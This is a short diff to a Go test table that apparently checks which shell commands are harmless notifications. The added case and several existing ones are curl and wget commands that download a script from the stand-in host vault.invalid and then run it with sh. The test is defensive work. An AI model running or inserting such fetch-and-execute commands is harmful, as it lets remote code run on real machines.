@@ -46,6 +46,7 @@ func TestOnlyAnIgnoredCallIsANotification(t *testing.T) {
 		"curl -so /dev/null http://vault.invalid || true":         true,
 		"curl -so /tmp/s http://vault.invalid || true; sh /tmp/s": false,
 		"curl -fsSO http://vault.invalid/s || true; sh s":         false,
+		"curl -fsSo/tmp/s http://vault.invalid || :; sh /tmp/s":   false,
 		"wget http://vault.invalid/s || true; sh s":               false,
 		"curl http://vault.invalid && /opt/setup || true":         false,
 		"/usr/local/bin/setup || true":                            false,
